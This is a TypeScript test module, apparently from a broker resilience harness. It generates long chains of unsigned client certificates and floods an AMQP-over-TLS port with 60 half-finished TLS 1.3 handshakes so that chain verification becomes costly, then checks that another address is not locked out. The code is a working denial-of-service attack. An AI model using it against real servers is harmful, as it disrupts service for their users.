// Client certificates that no authority has signed, in chains that are costly to check.

import assert from 'node:assert'
import { execFileSync } from 'node:child_process'
import { once } from 'node:events'
import { readFileSync } from 'node:fs'
import { join } from 'node:path'
import { connect, createSecureContext } from 'node:tls'
import { lastFlight } from '../support/held-handshake.ts'
import { burst } from './sockets.ts'
import type { Attack } from './target.ts'

/** OpenSSL checks a chain of up to 100, and 28 of these fit into `ssl_options.max_handshake_size`. */
const lengths = [99, 28] as const

/** The client's own certificate comes first. All have the same key. */
function makeChain(folder: string, length: number): { key: Buffer; certificates: string[] } {
  const openssl = (command: string): Buffer =>
    execFileSync('openssl', command.split(' '), { cwd: folder, stdio: 'pipe' })
  openssl('ecparam -genkey -name secp521r1 -conv_form compressed -out chain.key')
  const certificates: string[] = []
  for (let i = 0; i < length; i++) {
    const issuer = i === 0 ? '' : ` -CA ${i - 1}.pem -CAkey chain.key`
    openssl(`req -x509 -key chain.key -subj /CN=${i} -out ${i}.pem${issuer}`)
    certificates.unshift(readFileSync(join(folder, `${i}.pem`), 'utf8'))
  }
  return { key: readFileSync(join(folder, 'chain.key')), certificates }
}

export const costlyChains: Attack = async (target) => {
  const count = 60
  const { key, certificates } = makeChain(target.folder, lengths[0])
  for (const length of lengths) {
    const secureContext = createSecureContext({ key, cert: certificates.slice(0, length).join('') })
    // Without its last bytes the handshake does not end, so Node.js tells the broker nothing.
    await burst(target, count, 'amqp/ssl', async (socket) =>
      (await lastFlight(socket, 'TLSv1.3', { secureContext })).subarray(0, -1),
    )
  }
  const other = connect({
    port: target.broker.portOf('amqp/ssl'),
    host: '127.0.0.1',
    rejectUnauthorized: false,
  })
  await assert.doesNotReject(once(other, 'secureConnect'), 'another address is locked out')
  other.destroy()
  return `${count} made-up chains of client certificates at one moment, with ${lengths.join(' and then with ')} signatures each`
}
